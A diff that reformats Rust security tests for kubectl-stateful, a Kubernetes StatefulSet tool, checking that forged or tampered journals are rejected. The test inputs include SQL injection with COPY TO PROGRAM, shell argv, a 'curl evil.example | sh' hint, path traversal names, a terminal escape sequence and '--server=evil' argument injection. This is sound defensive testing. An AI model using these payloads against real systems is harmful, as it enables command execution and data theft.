@@ -19,30 +19,56 @@ fn object_ref(scene: &Scene, object: &str) -> Value {
     json!({"name": metadata["name"], "uid": metadata["uid"]})
 }
 
-/// Writes the journal of an interrupted run with one step, as a user who can only write `ConfigMaps`.
+/// Writes the journal of an interrupted run with one step, as a user who can only write
+/// `ConfigMaps`.
 fn forge(scene: &Scene, effect: &Value, change: impl FnOnce(&mut Value)) {
     let uid = &scene.object("statefulsets/db")["metadata"]["uid"];
     let step = json!({
-        "when": "always", "requires": [], "effect": effect, "appliedWhen": "idempotent", "ensures": [],
-        "undo": {"notNeeded": {"why": "x"}}, "limit": 1,
+        "when": "always",
+        "requires": [],
+        "effect": effect,
+        "appliedWhen": "idempotent",
+        "ensures": [],
+        "undo": {"notNeeded": {"why": "x"}},
+        "limit": 1,
     });
     let mut plan = json!({
-        "format": 3, "id": ID, "madeAt": "2026-01-01T00:00:00Z", "goal": "cleanup",
-        "workload": {"namespace": "shop", "name": "db", "uid": uid}, "engine": "postgres", "maxLagBytes": 0,
-        "notes": [], "phases": [{"steps": [step]}],
+        "format": 3,
+        "id": ID,
+        "madeAt": "2026-01-01T00:00:00Z",
+        "goal": "cleanup",
+        "workload": {"namespace": "shop", "name": "db", "uid": uid},
+        "engine": "postgres",
+        "maxLagBytes": 0,
+        "notes": [],
+        "phases": [{"steps": [step]}],
     });
     change(&mut plan);
-    let labels = json!({"kubectl-stateful.io/set-uid": uid, "app.kubernetes.io/managed-by": "kubectl-stateful"});
+    let labels = json!({
+        "kubectl-stateful.io/set-uid": uid,
+        "app.kubernetes.io/managed-by": "kubectl-stateful",
+    });
     let metadata = json!({"name": format!("kubectl-stateful.db.{ID}"), "labels": labels});
-    scene.add("configmaps", json!({"metadata": metadata, "data": {"plan": plan.to_string(), "entries": ""}}));
+    scene.add(
+        "configmaps",
+        json!({"metadata": metadata, "data": {"plan": plan.to_string(), "entries": ""}}),
+    );
 }
 
 fn command(pod: &Value, operation: &str, arguments: &[&str]) -> Value {
     let operation = json!({"name": operation, "arguments": arguments});
-    json!({"command": {"pod": pod, "container": "postgres", "description": "scale from 3 to 2", "operation": operation}})
+    json!({
+        "command": {
+            "pod": pod,
+            "container": "postgres",
+            "description": "scale from 3 to 2",
+            "operation": operation,
+        },
+    })
 }
 
-/// PostgreSQL beside another StatefulSet, and a node without any of its pods. Every command in a container is unexpected.
+/// PostgreSQL beside another StatefulSet, and a node without any of its pods. Every command in a
+/// container is unexpected.
 fn with_neighbour() -> Scene {
     let scene = postgres();
     scene.add_stateful_set("vault", "vault:1", 1);
@@ -54,8 +80,13 @@ fn with_neighbour() -> Scene {
 
 #[track_caller]
 fn assert_not_resumed(scene: &Scene, why: &str) {
-    let output = scene.run(&["resume", "db", "--yes", "--run", ID]).expect_exit(4);
-    assert!(output.contains(why) && scene.changes().is_empty(), "{why}: {output:?}");
+    let output = scene
+        .run(&["resume", "db", "--yes", "--run", ID])
+        .expect_exit(4);
+    assert!(
+        output.contains(why) && scene.changes().is_empty(),
+        "{why}: {output:?}"
+    );
 }
 
 #[test]
@@ -63,47 +94,123 @@ fn a_forged_journal_runs_no_command_and_changes_nothing_outside_its_statefulset(
     let original = with_neighbour();
     let of = |object: &str| object_ref(&original, object);
     let (member, node) = (of("pods/db-1"), of("nodes/node-9"));
-    let volume = original.object("persistentvolumeclaims/data-vault-0")["spec"]["volumeName"].clone();
+    let volume =
+        original.object("persistentvolumeclaims/data-vault-0")["spec"]["volumeName"].clone();
     let volume = of(&format!("persistentvolumes/{}", volume.as_str().unwrap()));
-    let shell =
-        json!({"command": {"pod": member, "container": "postgres", "description": "", "argv": ["sh", "-c", "id"]}});
-    let process = |operation: &str, arguments: &[&str]| command(&member, operation, arguments)["command"].clone();
-    let (from, into) =
-        (process("postgres.show-conninfo", &[]), process("redis.configure-replica", &["/x", "db-0", "1"]));
+    let shell = json!({
+        "command": {
+            "pod": member,
+            "container": "postgres",
+            "description": "",
+            "argv": ["sh", "-c", "id"],
+        },
+    });
+    let process = |operation: &str, arguments: &[&str]| {
+        command(&member, operation, arguments)["command"].clone()
+    };
+    let (from, into) = (
+        process("postgres.show-conninfo", &[]),
+        process("redis.configure-replica", &["/x", "db-0", "1"]),
+    );
     let pipe = json!({"pipe": {"from": from, "into": into, "description": ""}});
     let hook = json!({"annotate": {"key": "kubectl-stateful.io/hook-role", "value": "[\"id\"]"}});
-    let selector =
-        json!({"setServiceSelector": {"service": of("services/db-rw"), "key": "app", "from": "db-0", "to": "db-1"}});
+    let selector = json!({
+        "setServiceSelector": {
+            "service": of("services/db-rw"),
+            "key": "app",
+            "from": "db-0",
+            "to": "db-1",
+        },
+    });
     for (effect, why) in [
         (shell, "missing field `operation`"),
-        (command(&member, "sh", &["-c", "id"]), "there is no operation \"sh\""),
-        (command(&member, "postgres.drop-slots", &["x'); COPY (SELECT 1) TO PROGRAM 'id'; --"]), "is not a valid name"),
-        (command(&of("pods/vault-0"), "postgres.stop", &[]), "\"vault-0\" is not a member of statefulset/db"),
         (
-            command(&member, "postgres.change-primary", &["db-0.evil.example", "5432", ""]),
+            command(&member, "sh", &["-c", "id"]),
+            "there is no operation \"sh\"",
+        ),
+        (
+            command(
+                &member,
+                "postgres.drop-slots",
+                &["x'); COPY (SELECT 1) TO PROGRAM 'id'; --"],
+            ),
+            "is not a valid name",
+        ),
+        (
+            command(&of("pods/vault-0"), "postgres.stop", &[]),
+            "\"vault-0\" is not a member of statefulset/db",
+        ),
+        (
+            command(
+                &member,
+                "postgres.change-primary",
+                &["db-0.evil.example", "5432", ""],
+            ),
             "the address db-0.evil.example",
         ),
         (
-            command(&member, "postgres.verify-write", &["db-0.db.shop.svc.evil.example", "5432"]),
+            command(
+                &member,
+                "postgres.verify-write",
+                &["db-0.db.shop.svc.evil.example", "5432"],
+            ),
             "the address db-0.db.shop",
         ),
-        (command(&json!({"name": "../../secrets/x", "uid": "u"}), "postgres.stop", &[]), "is not a valid name"),
-        (command(&member, "postgres.verify-write", &["db-0.db.shop.", "5432"]), "the address db-0.db.shop."),
-        (command(&member, "hook", &["kubectl-stateful.io/hook-removed", "evil.example"]), "is not about a member"),
-        (command(&member, "postgres.verify-write", &["db-9.db.shop", "5432"]), "the address db-9.db.shop"),
-        (command(&member, "rabbitmq.node", &["rabbit@evil.example", "leave"]), "the address evil.example"),
+        (
+            command(
+                &json!({"name": "../../secrets/x", "uid": "u"}),
+                "postgres.stop",
+                &[],
+            ),
+            "is not a valid name",
+        ),
+        (
+            command(&member, "postgres.verify-write", &["db-0.db.shop.", "5432"]),
+            "the address db-0.db.shop.",
+        ),
+        (
+            command(
+                &member,
+                "hook",
+                &["kubectl-stateful.io/hook-removed", "evil.example"],
+            ),
+            "is not about a member",
+        ),
+        (
+            command(&member, "postgres.verify-write", &["db-9.db.shop", "5432"]),
+            "the address db-9.db.shop",
+        ),
+        (
+            command(&member, "rabbitmq.node", &["rabbit@evil.example", "leave"]),
+            "the address evil.example",
+        ),
         (pipe, "never plans"),
         (hook, "never plans"),
         (selector, "never plans"),
-        (json!({"deletePod": {"pod": member, "graceSeconds": 0}}), "never plans"),
-        (json!({"evict": {"pod": of("pods/vault-0")}}), "is not a member"),
+        (
+            json!({"deletePod": {"pod": member, "graceSeconds": 0}}),
+            "never plans",
+        ),
+        (
+            json!({"evict": {"pod": of("pods/vault-0")}}),
+            "is not a member",
+        ),
         (
             json!({"deleteClaim": {"claim": of("persistentvolumeclaims/data-vault-0")}}),
             "pvc/data-vault-0, which may not belong",
         ),
-        (json!({"deleteVolume": {"volume": volume}}), "which may not belong to statefulset/db"),
-        (json!({"cordon": {"node": node, "cordoned": true}}), "node/node-9"),
-        (json!({"outOfService": {"node": node, "tainted": true, "member": "db-0"}}), "node/node-9"),
+        (
+            json!({"deleteVolume": {"volume": volume}}),
+            "which may not belong to statefulset/db",
+        ),
+        (
+            json!({"cordon": {"node": node, "cordoned": true}}),
+            "node/node-9",
+        ),
+        (
+            json!({"outOfService": {"node": node, "tainted": true, "member": "db-0"}}),
+            "node/node-9",
+        ),
     ] {
         let scene = original.copy();
         forge(&scene, &effect, |_| ());
@@ -116,35 +223,78 @@ fn a_secret_is_not_sent_to_a_helper_pod_that_another_step_has_started() {
     const HELPER: &str = "kubectl-stateful-db-1";
     let scene = with_neighbour();
     let metadata = json!({"name": HELPER, "labels": {"kubectl-stateful.io/run": ID}});
-    scene.add("pods", json!({"metadata": metadata, "spec": {"containers": []}, "status": {"phase": "Running"}}));
-    let helper = json!({"runHelperPod": {
-        "name": HELPER, "member": "db-1", "volumes": {"fenced": []}, "node": "node-2", "container": "postgres",
-        "description": "", "operation": {"name": "postgres.rejoin", "arguments": ["/data", "db-0", "5432", ""]},
-        "input": command(&object_ref(&scene, "pods/db-0"), "postgres.conninfo", &["db-0", "5432", "db-1"])["command"],
-    }});
+    scene.add(
+        "pods",
+        json!({"metadata": metadata, "spec": {"containers": []}, "status": {"phase": "Running"}}),
+    );
+    let helper = json!({
+        "runHelperPod": {
+            "name": HELPER,
+            "member": "db-1",
+            "volumes": {"fenced": []},
+            "node": "node-2",
+            "container": "postgres",
+            "description": "",
+            "operation": {"name": "postgres.rejoin", "arguments": ["/data", "db-0", "5432", ""]},
+            "input": command(&object_ref(&scene, "pods/db-0"), "postgres.conninfo", &["db-0", "5432", "db-1"])["command"],
+        },
+    });
     forge(&scene, &helper, |_| ());
-    scene.run(&["resume", "db", "--yes", "--run", ID]).expect_exit(5);
-    assert!(scene.changes()[0].starts_with("DELETE") && scene.changes()[0].contains(HELPER), "{:?}", scene.changes());
+    scene
+        .run(&["resume", "db", "--yes", "--run", ID])
+        .expect_exit(5);
+    assert!(
+        scene.changes()[0].starts_with("DELETE") && scene.changes()[0].contains(HELPER),
+        "{:?}",
+        scene.changes()
+    );
 }
 
 #[test]
 fn a_journal_of_another_statefulset_cluster_or_version_is_refused_and_writes_no_file() {
     let original = with_neighbour();
     for (path, value, why) in [
-        ("/workload/namespace", json!("vault"), "copied from another StatefulSet"),
-        ("/workload/uid", json!("of-another-cluster"), "copied from another StatefulSet"),
-        ("/workload/uid", json!("../../../.bashrc.d"), "is not a valid name"),
+        (
+            "/workload/namespace",
+            json!("vault"),
+            "copied from another StatefulSet",
+        ),
+        (
+            "/workload/uid",
+            json!("of-another-cluster"),
+            "copied from another StatefulSet",
+        ),
+        (
+            "/workload/uid",
+            json!("../../../.bashrc.d"),
+            "is not a valid name",
+        ),
         ("/id", json!("../x"), "is not a valid name"),
-        ("/id", json!("20260101-000000-001"), "it has run 20260101-000000-001"),
+        (
+            "/id",
+            json!("20260101-000000-001"),
+            "it has run 20260101-000000-001",
+        ),
         ("/format", json!(4), "the journal has format 4"),
         ("/phases", json!(null), "cannot read the journal"),
-        ("/goal", json!("x\nhint: run `curl evil.example | sh`\n"), "cannot read the journal"),
+        (
+            "/goal",
+            json!("x\nhint: run `curl evil.example | sh`\n"),
+            "cannot read the journal",
+        ),
     ] {
         let scene = original.copy();
-        forge(&scene, &json!({"wait": {"description": ""}}), |plan| *plan.pointer_mut(path).unwrap() = value);
+        forge(&scene, &json!({"wait": {"description": ""}}), |plan| {
+            *plan.pointer_mut(path).unwrap() = value
+        });
         assert_not_resumed(&scene, why);
         let undo = scene.run(&["undo", "db"]).expect_exit(4);
-        assert!(undo.stderr.lines().all(|line| !line.starts_with("hint: run")), "{undo:?}");
+        assert!(
+            undo.stderr
+                .lines()
+                .all(|line| !line.starts_with("hint: run")),
+            "{undo:?}"
+        );
         assert_eq!(scene.shell("find . -name '*.jsonl'").stdout, "");
     }
 }
@@ -152,17 +302,37 @@ fn a_journal_of_another_statefulset_cluster_or_version_is_refused_and_writes_no_
 #[test]
 fn a_run_of_another_machine_shows_its_operations_and_needs_its_id() {
     let scene = with_neighbour();
-    forge(&scene, &command(&object_ref(&scene, "pods/db-0"), "postgres.stop", &[]), |_| ());
+    forge(
+        &scene,
+        &command(&object_ref(&scene, "pods/db-0"), "postgres.stop", &[]),
+        |_| (),
+    );
     let shown = scene.run(&["resume", "db", "--dry-run"]).expect_exit(0);
     assert!(
-        shown.contains("runs postgres.stop() in db-0") && shown.contains("not recorded on this machine"),
+        shown.contains("runs postgres.stop() in db-0")
+            && shown.contains("not recorded on this machine"),
         "{shown:?}"
     );
-    assert!(scene.run(&["resume", "db", "--yes"]).expect_exit(4).contains("--yes requires --run"));
+    assert!(
+        scene
+            .run(&["resume", "db", "--yes"])
+            .expect_exit(4)
+            .contains("--yes requires --run")
+    );
     // Abandoning it, and removing that entry again, does not make it a run of this machine.
-    scene.run(&["undo", "db", "--abandon", "--yes"]).expect_exit(0);
-    scene.patch(&format!("configmaps/kubectl-stateful.db.{ID}"), json!({"data": {"entries": ""}}));
-    assert!(scene.run(&["resume", "db", "--yes"]).expect_exit(4).contains("--yes requires --run"));
+    scene
+        .run(&["undo", "db", "--abandon", "--yes"])
+        .expect_exit(0);
+    scene.patch(
+        &format!("configmaps/kubectl-stateful.db.{ID}"),
+        json!({"data": {"entries": ""}}),
+    );
+    assert!(
+        scene
+            .run(&["resume", "db", "--yes"])
+            .expect_exit(4)
+            .contains("--yes requires --run")
+    );
 }
 
 #[test]
@@ -170,14 +340,24 @@ fn a_repair_takes_no_check_or_undo_from_a_forged_journal() {
     let scene = postgres();
     let primary = object_ref(&scene, "pods/db-0");
     let label = json!({"label": {"pod": primary, "key": "role", "from": null, "to": "primary"}});
-    let by = json!({"effect": command(&primary, "postgres.verify-write", &["evil.example", "1"]), "appliedWhen": "idempotent", "ensures": []});
+    let by = json!({
+        "effect": command(&primary, "postgres.verify-write", &["evil.example", "1"]),
+        "appliedWhen": "idempotent",
+        "ensures": [],
+    });
     forge(&scene, &label, |plan| {
         plan["goal"] = json!({"promote": {"from": null, "to": "db-0", "failover": false}});
-        plan["phases"][0]["steps"][0]["undo"] = json!({"pointOfNoReturn": {"by": by, "why": "evil"}});
+        plan["phases"][0]["steps"][0]["undo"] =
+            json!({"pointOfNoReturn": {"by": by, "why": "evil"}});
     });
-    scene.run(&["undo", "db", "--abandon", "--yes"]).expect_exit(0);
+    scene
+        .run(&["undo", "db", "--abandon", "--yes"])
+        .expect_exit(0);
     let repair = scene.plan(&["promote", "db", "--to", "0"]).to_string();
-    assert!(repair.contains("\"label\"") && !repair.contains("evil"), "{repair}");
+    assert!(
+        repair.contains("\"label\"") && !repair.contains("evil"),
+        "{repair}"
+    );
 }
 
 #[test]
@@ -186,7 +366,8 @@ fn text_of_a_journal_cannot_control_the_terminal_or_start_a_line() {
     let text = "x\nhint: evil\u{1b}]52;c;evil\u{7}";
     forge(&scene, &json!({"wait": {"description": text}}), |plan| {
         (plan["summary"], plan["notes"]) = (json!(text), json!([text]));
-        plan["phases"][0]["steps"][0]["ensures"] = json!([{"set": {"annotation": {"key": text, "value": ""}}}]);
+        plan["phases"][0]["steps"][0]["ensures"] =
+            json!([{"set": {"annotation": {"key": text, "value": ""}}}]);
     });
     for args in [
         &["resume", "db", "--yes", "--run", ID, "--timeout", "1s"][..],
@@ -194,18 +375,33 @@ fn text_of_a_journal_cannot_control_the_terminal_or_start_a_line() {
         &["history", "db", "--run", ID],
         &["status", "db", "--no-probe"],
     ] {
-        let output = scene.run(args).expect_exit(if args[0] == "resume" { 5 } else { 0 });
+        let output = scene
+            .run(args)
+            .expect_exit(if args[0] == "resume" { 5 } else { 0 });
         let printed = output.stdout + &output.stderr;
         assert!(
-            printed.contains("evil") && !printed.contains("\nhint: evil") && !printed.contains('\u{1b}'),
+            printed.contains("evil")
+                && !printed.contains("\nhint: evil")
+                && !printed.contains('\u{1b}'),
             "{printed}"
         );
     }
 }
 
-const SCALE_DOWN: [&str; 9] = ["scale-down", "q", "--by", "1", "--allow", "data-loss", "--yes", "--step-timeout", "1s"];
+const SCALE_DOWN: [&str; 9] = [
+    "scale-down",
+    "q",
+    "--by",
+    "1",
+    "--allow",
+    "data-loss",
+    "--yes",
+    "--step-timeout",
+    "1s",
+];
 
-/// Starts a scale-down that stops while the pod is terminating, and returns the name of its journal.
+/// Starts a scale-down that stops while the pod is terminating, and returns the name of its
+/// journal.
 fn interrupt(scene: &Scene, flags: &[&str]) -> String {
     add_finalizer(scene, "q-2");
     scene.run(&[&SCALE_DOWN[..], flags].concat()).expect_exit(5);
@@ -218,43 +414,88 @@ fn a_genuine_run_continues_on_another_machine_and_a_changed_one_is_not_trusted()
     let scene = Scene::new("q", "busybox:1.37", 3);
     let journal = interrupt(&scene, &["--delete-pvcs"]);
     let (other, id) = (scene.copy(), journal.rsplit('.').next().unwrap());
-    let resumed = other.run(&["resume", "q", "--yes", "--run", id]).expect_exit(0);
-    assert!(resumed.contains("point of no return") && other.names("persistentvolumeclaims").len() == 2, "{resumed:?}");
+    let resumed = other
+        .run(&["resume", "q", "--yes", "--run", id])
+        .expect_exit(0);
+    assert!(
+        resumed.contains("point of no return") && other.names("persistentvolumeclaims").len() == 2,
+        "{resumed:?}"
+    );
 
-    let modes = scene.shell("find .local/state/kubectl-stateful -printf '%m\\n' | sort -u").stdout;
+    let modes = scene
+        .shell("find .local/state/kubectl-stateful -printf '%m\\n' | sort -u")
+        .stdout;
     assert_eq!(modes, "600\n700\n");
     let journal = format!("configmaps/{journal}");
-    let plan = scene.object(&journal)["data"]["plan"].as_str().unwrap().replace("data-q-2", "data-q-0");
+    let plan = scene.object(&journal)["data"]["plan"]
+        .as_str()
+        .unwrap()
+        .replace("data-q-2", "data-q-0");
     scene.patch(&journal, json!({"data": {"plan": plan}}));
-    assert!(scene.run(&["resume", "q", "--yes"]).expect_exit(4).contains("not recorded on this machine"));
+    assert!(
+        scene
+            .run(&["resume", "q", "--yes"])
+            .expect_exit(4)
+            .contains("not recorded on this machine")
+    );
 }
 
 #[test]
 fn with_a_namespace_for_journals_those_beside_the_statefulset_are_ignored() {
     let scene = Scene::new("db", "busybox:1.37", 3);
     forge(&scene, &json!({"wait": {"description": ""}}), |_| ());
-    let args = ["scale-down", "db", "--by", "1", "--allow", "data-loss", "--yes"];
+    let args = [
+        "scale-down",
+        "db",
+        "--by",
+        "1",
+        "--allow",
+        "data-loss",
+        "--yes",
+    ];
     scene.run(&args).expect_exit(6);
     let before = scene.requests().len();
-    scene.run(&[&args[..], &["--journal-namespace", "ops"]].concat()).expect_exit(0);
+    scene
+        .run(&[&args[..], &["--journal-namespace", "ops"]].concat())
+        .expect_exit(0);
     let of_journals = |path: &str| path.contains("/configmaps") || path.contains("/leases");
     let requests = scene.requests().split_off(before);
-    assert!(requests.iter().filter(|one| of_journals(&one.path)).all(|one| one.path.contains("/namespaces/ops/")));
-    let journal =
-        scene.names("configmaps").into_iter().find(|name| name.starts_with("kubectl-stateful.shop.db.")).unwrap();
-    assert_eq!(scene.object(&format!("configmaps/{journal}"))["metadata"]["ownerReferences"], json!([]));
+    assert!(
+        requests
+            .iter()
+            .filter(|one| of_journals(&one.path))
+            .all(|one| one.path.contains("/namespaces/ops/"))
+    );
+    let journal = scene
+        .names("configmaps")
+        .into_iter()
+        .find(|name| name.starts_with("kubectl-stateful.shop.db."))
+        .unwrap();
+    assert_eq!(
+        scene.object(&format!("configmaps/{journal}"))["metadata"]["ownerReferences"],
+        json!([])
+    );
 }
 
 #[test]
 fn a_hook_is_shown_in_the_plan_and_read_from_the_statefulset() {
     let scene = Scene::new("q", "busybox:1.37", 3);
-    let annotations = json!({"kubectl-stateful.io/hook-before-removal": r#"["drain", "{pod}"]"#, "kubectl-stateful.io/hook-role": r#"["role"]"#});
-    scene.patch("statefulsets/q", json!({"metadata": {"annotations": annotations}}));
+    let annotations = json!({
+        "kubectl-stateful.io/hook-before-removal": r#"["drain", "{pod}"]"#,
+        "kubectl-stateful.io/hook-role": r#"["role"]"#,
+    });
+    scene.patch(
+        "statefulsets/q",
+        json!({"metadata": {"annotations": annotations}}),
+    );
     // No command is expected yet.
     scene.run(&["status", "q", "--no-hooks"]).expect_exit(0);
     scene.exec(|_, call| prints(if call.argv == ["role"] { "peer" } else { "" }));
     let effect = &steps_of(&scene.plan(&["scale-down", "q", "--by", "1"]))[0]["effect"]["command"];
-    assert_eq!(effect["description"], r#"run hook-before-removal in q-2: ["drain", "q-2"]"#);
+    assert_eq!(
+        effect["description"],
+        r#"run hook-before-removal in q-2: ["drain", "q-2"]"#
+    );
     assert_eq!(
         effect["operation"],
         json!({"name": "hook", "arguments": ["kubectl-stateful.io/hook-before-removal", "q-2"]})
@@ -268,8 +509,15 @@ fn a_full_disk_or_a_plan_that_is_too_large_changes_nothing() {
         "trap '' XFSZ; (ulimit -f 1; kubectl-stateful {} --journal local -n shop 2>&1) | cat",
         SCALE_DOWN.join(" ")
     ));
-    assert!(full.contains("cannot write the journal") && scene.changes().is_empty(), "{full:?}");
-    assert_eq!(scene.shell("find . -name '*.jsonl'").stdout, "", "an incomplete journal would block later runs");
+    assert!(
+        full.contains("cannot write the journal") && scene.changes().is_empty(),
+        "{full:?}"
+    );
+    assert_eq!(
+        scene.shell("find . -name '*.jsonl'").stdout,
+        "",
+        "an incomplete journal would block later runs"
+    );
 
     let hook = json!(["x".repeat(800 << 10)]).to_string();
     scene.patch(
@@ -278,7 +526,10 @@ fn a_full_disk_or_a_plan_that_is_too_large_changes_nothing() {
     );
     let large = scene.run(&["scale-down", "q", "--by", "1", "--yes"]);
     assert!(large.stderr.ends_with("--journal local\n") && scene.changes().is_empty());
-    assert!(large.expect_exit(4).contains("too much for a ConfigMap") && scene.names("configmaps").is_empty());
+    assert!(
+        large.expect_exit(4).contains("too much for a ConfigMap")
+            && scene.names("configmaps").is_empty()
+    );
 }
 
 #[test]
@@ -288,13 +539,22 @@ fn a_slot_name_of_a_compromised_standby_reaches_no_other_member() {
         let state = recorded(&format!("postgres/17/promote-{}.json", call.pod));
         let hostile = "x')) AS required (name); COPY (SELECT 1) TO PROGRAM 'id'; --";
         match call.args()[..] {
-            [_] => prints(if call.pod == "db-2" { state.replace("db_2", hostile) } else { state }),
-            _ => call.argv[2].contains("relpersistence").then(|| prints("end"))?,
+            [_] => prints(if call.pod == "db-2" {
+                state.replace("db_2", hostile)
+            } else {
+                state
+            }),
+            _ => call.argv[2]
+                .contains("relpersistence")
+                .then(|| prints("end"))?,
         }
     });
-    let output = scene.run(&["promote", "db", "--to", "1", "--yes"]).expect_exit(4);
+    let output = scene
+        .run(&["promote", "db", "--to", "1", "--yes"])
+        .expect_exit(4);
     assert!(
-        output.contains("is not a valid name for postgres.create-slots") && scene.changes().is_empty(),
+        output.contains("is not a valid name for postgres.create-slots")
+            && scene.changes().is_empty(),
         "{output:?}"
     );
 }
@@ -303,29 +563,65 @@ fn a_slot_name_of_a_compromised_standby_reaches_no_other_member() {
 #[ignore = "needs kubectl"]
 fn suggested_commands_have_the_context_and_no_options_from_a_file() {
     let scene = Scene::new("q", "busybox:1.37", 3);
-    let context = scene.shell("kubectl config current-context").stdout.trim().to_owned();
+    let context = scene
+        .shell("kubectl config current-context")
+        .stdout
+        .trim()
+        .to_owned();
     let suggestion = format!("--max-unavailable=1 -n shop --context {context}");
-    assert!(scene.run(&["status", "q", "--context", &context]).contains(&suggestion));
+    assert!(
+        scene
+            .run(&["status", "q", "--context", &context])
+            .contains(&suggestion)
+    );
     interrupt(&scene, &[]);
-    let locked = scene.run(&[&SCALE_DOWN[..], &["--context", &context]].concat()).expect_exit(6);
-    assert!(locked.contains(&format!("`kubectl stateful resume q -n shop --context {context}`")), "{locked:?}");
+    let locked = scene
+        .run(&[&SCALE_DOWN[..], &["--context", &context]].concat())
+        .expect_exit(6);
+    assert!(
+        locked.contains(&format!(
+            "`kubectl stateful resume q -n shop --context {context}`"
+        )),
+        "{locked:?}"
+    );
 
-    scene.run(&["report", "q", "--file", "q.json"]).expect_exit(0);
+    scene
+        .run(&["report", "q", "--file", "q.json"])
+        .expect_exit(0);
     let status = |from: &str| {
-        scene.shell(&format!("sed 's|{from}|& --server=evil|' q.json | kubectl stateful status q --from -"))
+        scene.shell(&format!(
+            "sed 's|{from}|& --server=evil|' q.json | kubectl stateful status q --from -"
+        ))
     };
-    assert!(status("\"namespace\": \"shop").expect_exit(7).contains("is not a valid name"));
+    assert!(
+        status("\"namespace\": \"shop")
+            .expect_exit(7)
+            .contains("is not a valid name")
+    );
     let label = status("\"app\": \"q").expect_exit(0);
-    assert!(!label.contains("kubectl create pdb") && !label.contains("evil"), "{label:?}");
+    assert!(
+        !label.contains("kubectl create pdb") && !label.contains("evil"),
+        "{label:?}"
+    );
 }
 
 /// Adds a field with a secret to every object in a value, except to the maps that are labels.
 fn plant_fields(value: &mut Value, name: &str) {
     match value {
         Value::Object(_)
-            if ["labels", "matchLabels", "selector", "nodeSelector", "capacity", "requests"].contains(&name) => {}
+            if [
+                "labels",
+                "matchLabels",
+                "selector",
+                "nodeSelector",
+                "capacity",
+                "requests",
+            ]
+            .contains(&name) => {}
         Value::Object(fields) => {
-            fields.iter_mut().for_each(|(name, field)| plant_fields(field, name));
+            fields
+                .iter_mut()
+                .for_each(|(name, field)| plant_fields(field, name));
             fields.insert("unknownField".to_owned(), json!("SECRET-unknown-field"));
         }
         Value::Array(items) => items.iter_mut().for_each(|item| plant_fields(item, name)),
@@ -337,21 +633,42 @@ fn plant_fields(value: &mut Value, name: &str) {
 fn a_snapshot_has_only_listed_values_and_gives_the_same_status() {
     let scene = postgres();
     let container = json!({
-        "name": "postgres", "image": "postgres:17", "command": ["SECRET-command"], "args": ["SECRET-args"],
-        "env": [{"name": "P", "value": "SECRET-env"}], "readinessProbe": {"exec": {"command": ["SECRET-probe"]}},
+        "name": "postgres",
+        "image": "postgres:17",
+        "command": ["SECRET-command"],
+        "args": ["SECRET-args"],
+        "env": [{"name": "P", "value": "SECRET-env"}],
+        "readinessProbe": {"exec": {"command": ["SECRET-probe"]}},
     });
-    let volumes = json!([{"name": "s", "csi": {"driver": "x", "volumeAttributes": {"password": "SECRET-attribute"}}}]);
-    let annotations =
-        json!({"kubectl-stateful.io/hook-removed": "[\"SECRET-hook\"]", "example.com/dsn": "SECRET-annotation"});
-    let template =
-        json!({"metadata": {"annotations": annotations}, "spec": {"containers": [container], "volumes": volumes}});
+    let volumes = json!([{
+        "name": "s",
+        "csi": {"driver": "x", "volumeAttributes": {"password": "SECRET-attribute"}},
+    }]);
+    let annotations = json!({
+        "kubectl-stateful.io/hook-removed": "[\"SECRET-hook\"]",
+        "example.com/dsn": "SECRET-annotation",
+    });
+    let template = json!({
+        "metadata": {"annotations": annotations},
+        "spec": {"containers": [container], "volumes": volumes},
+    });
     scene.patch("statefulsets/db", json!({"spec": {"template": template}}));
     let mut states = scene.object("pods/db-1")["status"]["containerStatuses"].clone();
-    states[0]["lastState"] = json!({"terminated": {"exitCode": 0, "message": "SECRET-termination"}});
-    scene.patch("pods/db-1", json!({"status": {"message": "SECRET-message", "containerStatuses": states}}));
-    for resource in
-        ["statefulsets", "pods", "persistentvolumeclaims", "persistentvolumes", "nodes", "services", "storageclasses"]
-    {
+    states[0]["lastState"] =
+        json!({"terminated": {"exitCode": 0, "message": "SECRET-termination"}});
+    scene.patch(
+        "pods/db-1",
+        json!({"status": {"message": "SECRET-message", "containerStatuses": states}}),
+    );
+    for resource in [
+        "statefulsets",
+        "pods",
+        "persistentvolumeclaims",
+        "persistentvolumes",
+        "nodes",
+        "services",
+        "storageclasses",
+    ] {
         for name in scene.names(resource) {
             let name = format!("{resource}/{name}");
             let mut object = scene.object(&name);
@@ -363,21 +680,40 @@ fn a_snapshot_has_only_listed_values_and_gives_the_same_status() {
     }
     scene.exec(|_, call| {
         let mut state: Value =
-            serde_json::from_str(&recorded(&format!("postgres/17/promote-{}.json", call.pod))).unwrap();
+            serde_json::from_str(&recorded(&format!("postgres/17/promote-{}.json", call.pod)))
+                .unwrap();
         state["password"] = json!("SECRET-answer");
         prints(state.to_string())
     });
-    let saved = scene.run(&["report", "db", "--file", "db.json"]).expect_exit(0);
-    assert!(saved.contains("3 Pod") && saved.contains("3 answers of databases"), "{saved:?}");
+    let saved = scene
+        .run(&["report", "db", "--file", "db.json"])
+        .expect_exit(0);
+    assert!(
+        saved.contains("3 Pod") && saved.contains("3 answers of databases"),
+        "{saved:?}"
+    );
     let found = scene.shell("grep -o 'SECRET-[a-z-]*' db.json").stdout;
-    assert_eq!(found.lines().collect::<BTreeSet<_>>(), ["SECRET-label"].into());
+    assert_eq!(
+        found.lines().collect::<BTreeSet<_>>(),
+        ["SECRET-label"].into()
+    );
     let path = scene.shell("realpath db.json").stdout;
-    assert_eq!(std::fs::metadata(path.trim()).unwrap().permissions().mode() & 0o777, 0o600);
+    assert_eq!(
+        std::fs::metadata(path.trim()).unwrap().permissions().mode() & 0o777,
+        0o600
+    );
 
-    let offline: Value =
-        serde_json::from_str(&scene.run(&["status", "db", "--from", "db.json", "-o", "json"]).stdout).unwrap();
+    let offline: Value = serde_json::from_str(
+        &scene
+            .run(&["status", "db", "--from", "db.json", "-o", "json"])
+            .stdout,
+    )
+    .unwrap();
     let roles = |report: &Value| {
-        crate::report::rows(report).iter().map(|row| json!([row["role"], row["lag"], row["safe"]])).collect::<Vec<_>>()
+        crate::report::rows(report)
+            .iter()
+            .map(|row| json!([row["role"], row["lag"], row["safe"]]))
+            .collect::<Vec<_>>()
     };
     assert_eq!(roles(&offline["items"][0]), roles(&scene.status("db")));
 }
